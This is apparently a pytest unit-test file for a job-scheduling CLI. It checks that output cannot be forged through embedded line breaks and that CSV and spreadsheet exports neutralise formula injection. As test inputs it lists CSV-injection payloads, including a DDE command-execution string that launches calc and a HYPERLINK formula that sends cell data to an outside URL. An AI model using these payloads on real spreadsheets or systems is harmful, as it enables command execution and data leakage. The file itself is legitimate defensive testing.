"""Users' text can't forge a line in output for people, and stays exact in output for programs."""

from __future__ import annotations

import csv
import io
import json

import pytest
import yaml

from actors.core.history.query_result import QueryResult
from actors.core.job import Ending
from actors.errors import InvalidInput
from jobd.cli.base.watch import Screen
from tests.unit.memory.past import MemoryPast
from tests.unit.pipelines.over_http import YAML, advance, trigger

FORGERY = "bad\nFORGED\u2028FORGED"
ONE_STEP = b"name: demo\njobs:\n  only: {type: command, cmd: x}\n"


def assert_is_not_forged(text):
    assert "FORGED" in text
    assert not [line for line in text.splitlines() if line.startswith("FORGED")], text


@pytest.fixture
def answer(monkeypatch):
    """Return a function that sets the answer to every query."""

    def set_(columns, *rows):
        result = QueryResult(columns, ["VARCHAR"] * len(columns), list(rows), truncated=False)
        monkeypatch.setattr(MemoryPast, "run", lambda self, query: result)

    return set_


@pytest.mark.parametrize(
    "command", ["job why JOB", "job wait JOB", "why job JOB", "runs graph RUN", "why run RUN"]
)
def test_a_detail_stays_on_its_line(served, jobctl, command):
    served.api("PUT", "/pipelines/demo", ONE_STEP, headers=YAML)
    run = trigger(served)
    advance(served, run)
    job = served.api("GET", "/jobs").json["items"][0]["id"]
    served.node.end(served.node.start(job), Ending("failed", "spawn", detail=FORGERY))
    advance(served, run)
    ran = jobctl(*command.replace("JOB", job).replace("RUN", run).split())
    assert_is_not_forged(ran.both)


def test_a_watched_screen_has_no_forged_line(capfd):
    Screen().draw([FORGERY])
    assert_is_not_forged(capfd.readouterr().out)


def test_the_further_lines_of_an_error_are_marked(jobctl, monkeypatch):
    def fail(self, query):
        raise InvalidInput("the query failed\nLINE 1: select x\n               ^", remedy="fix it")

    monkeypatch.setattr(MemoryPast, "run", fail)
    assert jobctl("sql", "q").err.splitlines() == [
        "jobctl: the query failed",
        "  | LINE 1: select x",
        "  |                ^",
        "  fix it",
    ]


def test_yaml_reads_back_as_the_same_values(served, jobctl):
    texts = {"A": "a\u202eb", "B": "a\u2028b", "C": "a\x85b", "D": "a\nb\r\n", "E": "ü"}
    spec = {"name": "j", "type": "command", "cmd": "x", "input": texts}
    served.api("POST", "/jobs", spec)
    shown = yaml.safe_load(jobctl("job", "get", "j", "-o", "yaml").out)
    assert shown["spec"]["input"] == texts
    assert shown == json.loads(jobctl("job", "get", "j", "-o", "json").out)


def test_an_imported_command_reads_back_the_same(jobctl, tmp_path):
    crontab = tmp_path / "crontab"
    crontab.write_text("0 3 * * * echo a\u202eb\n", "utf-8")
    ran = jobctl("import", "crontab", str(crontab))
    assert "a\u202eb" in json.dumps(yaml.safe_load(ran.out), ensure_ascii=False)


def test_a_module_is_written_to_a_file_exactly(served, jobctl):
    code = "export const a = 1;\r\n\f// \u202e\r\n"
    served.api("PUT", "/modules/a.js", {"code": code})
    assert jobctl("module", "get", "a.js").out == code.encode()


def test_a_column_name_stays_on_its_line(jobctl, answer):
    answer([FORGERY], [1])
    assert_is_not_forged(jobctl("sql", "q").text)


def test_csv_is_exact(jobctl, answer):
    rows = [["a\rb", "=1+1"], ["a\r\nb\n", "\x1b[0m"]]
    answer(["x", "y"], *rows)
    text = jobctl("sql", "q", "-o", "csv").text
    assert text.startswith("x,y\n")
    assert list(csv.reader(io.StringIO(text, newline=""))) == [["x", "y"], *rows]


@pytest.mark.parametrize(
    "text", ['=HYPERLINK("https://example.org/?"&A1)', "-2+SUM (A1)", "@f(", "=cmd|' /C calc'!A0"]
)
def test_no_text_in_csv_can_call_a_function(jobctl, answer, text):
    harmless = ["--lr", "-5", "@daily", "f(x)", "(a); -b", "-(1)"]
    answer(["x"], [text], [f"a;{text}"], *([each] for each in harmless))
    ran = jobctl("sql", "q", "-o", "csv", code=0)
    cells = [cell for (cell,) in csv.reader(io.StringIO(ran.text, newline=""))]
    assert cells == ["x", f"'{text}", f"a;'{text}", *harmless]
    assert "2 cells" in ran.err and "-o ndjson" in ran.err


def test_ndjson_keeps_columns_that_share_a_name(jobctl, answer):
    answer(["id", "id", "id_1", "id"], [1, 2, 3, 4])
    row = json.loads(jobctl("sql", "q", "-o", "ndjson").out)
    assert row == {"id": 1, "id_2": 2, "id_1": 3, "id_3": 4}


@pytest.mark.parametrize(
    ("value", "cell"),
    [
        *((f"{sign}SUM(A1)", f"'{sign}SUM(A1)") for sign in "=+-@\uff1d\uff0b\uff0d\uff20"),
        (" =1", "' =1"),
        ("\t=1", "\t'=1"),
        ("\r=1", "\\u000d=1"),
        ("-1+1", "'-1+1"),
        (-1.5, "-1.5"),
        ("-12.50", "-12.50"),  # a DECIMAL arrives as text
        ('a-b, "c" = ü', 'a-b, "c" = ü'),
        (None, ""),
    ],
)
def test_a_spreadsheet_gets_text_instead_of_a_formula(jobctl, answer, value, cell):
    answer(["=x", "y"], [value, 1])
    out = jobctl("sql", "q", "-o", "spreadsheet").out
    assert out.startswith(b"\xef\xbb\xbf")
    rows = csv.reader(io.StringIO(out.decode("utf-8-sig"), newline=""))
    assert list(rows) == [["'=x", "y"], [cell, "1"]]


@pytest.mark.parametrize("separator", ",;\t")
def test_a_spreadsheet_with_another_separator_finds_no_formula(jobctl, answer, separator):
    answer(["x", "y"], ["a", 'a;=1;b\t=2\t;"=3";\n=4\n,=5'])
    text = jobctl("sql", "q", "-o", "spreadsheet").out.decode("utf-8-sig")
    rows = list(csv.reader(io.StringIO(text, newline=""), delimiter=separator))
    assert len(rows) >= 2
    assert not [cell for row in rows for cell in row if cell.lstrip('"').startswith("=")]
